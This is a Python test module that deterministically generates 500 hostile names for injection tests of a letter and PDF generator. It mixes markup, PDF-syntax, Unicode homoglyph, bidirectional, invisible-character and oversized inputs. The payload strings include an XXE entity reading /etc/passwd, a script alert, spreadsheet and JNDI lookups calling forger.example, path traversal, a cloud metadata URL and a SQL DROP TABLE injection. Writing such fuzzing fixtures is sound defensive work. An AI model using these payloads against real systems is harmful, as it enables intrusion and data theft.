"""Five hundred hostile company, work and person names, for injection tests of the letter.

The names are generated deterministically from the lists below. To cover a new attack, add an entry.
"""

import random
import sys
import unicodedata
from collections.abc import Iterator
from itertools import count, islice

PLAIN = ("Aoba Animation", "青葉動画", "Étoile Musique", "O’Hara & Sons", "株式会社𠮷田企画")

MARKUP = (
    "<b>{}</b>", '<img src="/etc/passwd"/>{}', '<img src="http://tracker.example/{}.png"/>', "<a href='file:///etc/hosts'>{}</a>",
    "<para><font size=40>{}", "{} <!-- ", "]]>{}", "&lt;{}&gt;", "&#0;{}", "&{};", "<{}", "{}</para>", "<script>alert('{}')</script>",
    "<?xml version='1.0'?><!DOCTYPE a [<!ENTITY b SYSTEM 'file:///etc/passwd'>]><a>&b;</a>{}", '<onDraw name="{}"/>', "*{}*", "^[{}]", "\\{}\\",
)  # fmt: skip
"""ReportLab's paragraph markup, XML, and the letter's own markup."""

PDF = (
    "{}) Tj ET", "({}", "{}\\", "\\051 {}", "endstream endobj {}", "%%EOF {}", "startxref 0 {}", "1 0 obj << {} >>", "/ByteRange [0 1 2 3] {}",
    "{} /ByteRange", "/Contents <00> {}", "(record.{}.json)", "xref {}", "trailer << /Root 1 0 R >> {}", "BDC {} EMC",
)  # fmt: skip
"""PDF syntax and keywords."""

COMMANDS = (
    '=HYPERLINK("http://forger.example","{}")', "@SUM({})", "-1+{}", "+{}", "%s%n{}", "${{jndi:ldap://forger.example/{}}}", "{{{{ {} }}}}", "{{0}}{}",
    "../../../etc/{}", "C:\\{}\\NUL", "\\\\forger.example\\{}", "file:///etc/{}", "http://169.254.169.254/{}", "'; DROP TABLE member; -- {}", "`{}`", "$({})",
    "{} | Second, Inc.", "{}, Inc. and 35 others", '"{}"', "'{}'",
)  # fmt: skip
"""Injection into spreadsheets, templates, shells, file paths, SQL and lists of names."""

CONTROLS = [chr(code) for code in (*range(0x20), *range(0x7F, 0xA0))]
BIDI = [chr(code) for code in (0x61C, 0x200E, 0x200F, *range(0x202A, 0x202F), *range(0x2066, 0x206A))]
INVISIBLE = [
    chr(code)
    for code in (
        0xAD,
        0x34F,
        0x115F,
        0x180E,
        0x200B,
        0x200C,
        0x200D,
        0x2028,
        0x2029,
        0x2060,
        0x3164,
        0xFEFF,
        0xFFF9,
        0xFFFC,
        0xFFFD,
        0xE0041,
    )
]
SPACES = [char for char in map(chr, range(0x3001)) if unicodedata.category(char) == "Zs"]
"""Characters to insert within a name."""

CYRILLIC = str.maketrans("ABCEHIKMOPTXaceopxyi", "АВСЕНІКМОРТХасеорхуі")
"""A mapping from Latin letters to their Cyrillic homoglyphs."""
GREEK = str.maketrans("ABEHIKMNOPTXYZo", "ΑΒΕΗΙΚΜΝΟΡΤΧΥΖο")
EMOJI = ("🎬", "👩‍🎨", "🇯🇵", "👍🏽", "1️⃣", "❤️", "☎", "©", "™", "🏴‍☠️")

SCRIPTS = (
    "شركة الأمل للإنتاج", "חברת הסרטים", "בע״מ 2026 (ת״א)", "Студия Заря", "Εταιρεία Φως", "บริษัท ภาพยนตร์", "한빛영화사", "上海光影有限公司", "香港電影製作",
    "Công ty Ánh Sáng", "हिंदी चलचित्र", "தமிழ் படம்", "ქართული ფილმი", "Հայ ֆիլմ", "ልዩ ፊልም", "辻󠄀映像", "葛󠄁飾", "神󠄀田", "ﬁlm ﬂow", "Ａｏｂａ", "ｱｵﾊﾞ", "㈱青葉", "①社", "が" , "e\u0301toile",
    "Z" + "\u0301\u0323\u0330" * 20, "ß", "İstanbul", "ǅ", "ﷺ", "𝔄𝔬𝔟𝔞", "𝟙𝟚",
)  # fmt: skip
"""Mostly legitimate names in many scripts, and characters that change when normalized or case-folded."""

LONG = (
    "A" * 10_000,
    "青" * 10_000,
    "Aoba " * 2_000,
    "W" * 300,
    "あ、" * 400,
    "(" * 200 + ")" * 200,
    "a\u0301" * 5_000,
    "<b>" * 3_000,
)


def iter_unicode_plane_names(rng: random.Random) -> Iterator[str]:
    """Yield names with a character from each of the 17 Unicode planes, alternately assigned and arbitrary.

    Surrogates are excluded: UTF-8 cannot encode them, so they never occur in a database or CSV file.
    """
    for number in count():
        for plane in range(sys.maxunicode // 0x10000 + 1):
            candidates = [chr(plane * 0x10000 + rng.randrange(0x10000)) for _ in range(200)]
            candidates = [char for char in candidates if unicodedata.category(char) != "Cs"]
            assigned = (
                [char for char in candidates if unicodedata.category(char)[0] in "LNS"]
                if number % 2 == 0
                else []
            )
            yield f"Aoba {(assigned or candidates)[0]} Film"


def iter_hostile_names() -> Iterator[str]:
    """Yield the listed names, then an endless series with characters from every plane."""
    for number, pattern in enumerate((*MARKUP, *PDF, *COMMANDS)):
        yield pattern.format(PLAIN[number % len(PLAIN)])
        yield pattern.format("")
    for number, char in enumerate((*CONTROLS, *BIDI, *INVISIBLE, *SPACES, *EMOJI)):
        name = PLAIN[number % len(PLAIN)]
        yield f"{name[:3]}{char}{name[3:]}"
    for name in ("Aoba Animation", "Example Pictures", "TOHO KIKAKU"):
        yield from (name.translate(CYRILLIC), name.translate(GREEK), name[0].translate(CYRILLIC) + name[1:])
    yield from (*SCRIPTS, *LONG)
    yield from iter_unicode_plane_names(random.Random(17))


def list_hostile_names(limit: int) -> list[str]:
    """Return the first *limit* distinct names."""
    return list(islice(dict.fromkeys(islice(iter_hostile_names(), limit * 2)), limit))
